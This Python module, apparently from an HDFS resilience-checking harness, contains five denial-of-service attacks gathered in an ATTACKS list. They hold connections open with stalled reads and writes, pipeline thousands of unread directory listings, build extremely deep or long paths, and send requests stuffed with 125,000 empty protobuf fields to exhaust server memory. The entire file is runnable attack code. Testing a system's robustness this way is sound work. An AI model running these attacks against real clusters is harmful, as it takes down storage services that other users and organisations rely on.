"""Sends the costly requests of HDFS."""

import contextlib
import time
from concurrent.futures import ThreadPoolExecutor

from helpers.hdfs_checks import MIB, WRITE_BLOCK, Rpc, RpcError, Transfer, delegation_token, encode


def connect(target):
    return Rpc(f"{target.host}:{target.port}", delegation_token(target.user, target.password))


def in_parallel(count, action):
    """Calls `action` with each number below `count`. Returns the results of the calls that the server has accepted."""

    def attempt(number):
        with contextlib.suppress(RpcError, ConnectionError):
            return action(number)

    with ThreadPoolExecutor(16) as pool:
        return [result for result in pool.map(attempt, range(count)) if result is not None]


def call(target, method, arguments):
    with connect(target) as rpc:
        return rpc.call(method, arguments)


def mkdirs(target, path):
    return call(target, "mkdirs", {1: path, 2: {1: 0o755}, 3: True})


def push(connection, content):
    """Sends as much as the connection takes without waiting. Returns the connection."""
    connection.socket.setblocking(False)
    with contextlib.suppress(OSError):
        connection.socket.send(content)
    return connection


def stall(connections):
    time.sleep(1)
    for connection in connections:
        connection.socket.close()


def stalled_reads(target):
    """Many clients ask for a large block, and read nothing."""

    def store(_):
        with connect(target) as rpc:
            block = rpc.begin_file("/costly-hdfs/large")
            with block.writer() as writer:
                writer.status()
                for offset in range(0, 16 * MIB, 1 << 16):
                    writer.send(writer.packet(offset, bytes(1 << 16)))
                writer.send(writer.packet(16 * MIB, b""))
                for _ in range(16 * 16 + 1):
                    writer.ack()
            rpc.complete(block, 16 * MIB)
            return rpc.first_block(block.path)

    for block in in_parallel(1, store):
        stall(in_parallel(200, lambda _: block.reader(0, block.length)))


def stalled_writers(target):
    """Many clients open a file, and stop before the last byte of their fourth packet."""

    def begin(number):
        with connect(target) as rpc:
            writer = rpc.begin_file(f"/costly-hdfs/stalled/{number}").writer()
        return push(writer, b"".join(writer.packet(at << 16, bytes(1 << 16)) for at in range(4))[:-1])

    stall(in_parallel(200, begin))


def unread_listings(target):
    """Clients send thousands of calls that list 200 long names, and read no answer."""

    def begin(_):
        rpc = connect(target)
        arguments = encode({1: "/costly-hdfs/wide", 2: b"", 3: True})
        return push(rpc, b"".join(rpc.request("getListing", arguments) for _ in range(1000)))

    in_parallel(200, lambda number: mkdirs(target, f"/costly-hdfs/wide/{number:0250}"))
    stall(in_parallel(20, begin))


def deep_paths(target):
    """Each path needs 490 new directories, or is far too long."""
    in_parallel(8, lambda number: mkdirs(target, f"/costly-hdfs/deep/{number}" + "/a" * 490))
    in_parallel(8, lambda _: mkdirs(target, "/costly-hdfs/deep" + "/a" * 120_000))
    in_parallel(8, lambda _: call(target, "getContentSummary", {1: "/costly-hdfs"}))
    in_parallel(1, lambda _: call(target, "rename", {1: "/costly-hdfs/deep", 2: "/costly-hdfs/moved"}))
    in_parallel(1, lambda _: call(target, "delete", {1: "/costly-hdfs/moved", 2: True}))


def empty_repeated_fields(target):
    """Each two bytes of a request become a node or a path in memory."""

    def transfer(_):
        with Transfer(f"{target.host}:{target.port}", WRITE_BLOCK, empty(2)) as writer:
            writer.status()

    empty = lambda number: encode({number: b""}) * 125_000
    for method, number in [("addBlock", 4), ("getAdditionalDatanode", 3), ("updatePipeline", 4), ("concat", 2)]:
        in_parallel(16, lambda _: call(target, method, encode({1: "/costly-hdfs/large"}) + empty(number)))
    in_parallel(16, transfer)


ATTACKS = [stalled_reads, stalled_writers, unread_listings, deep_paths, empty_repeated_fields]
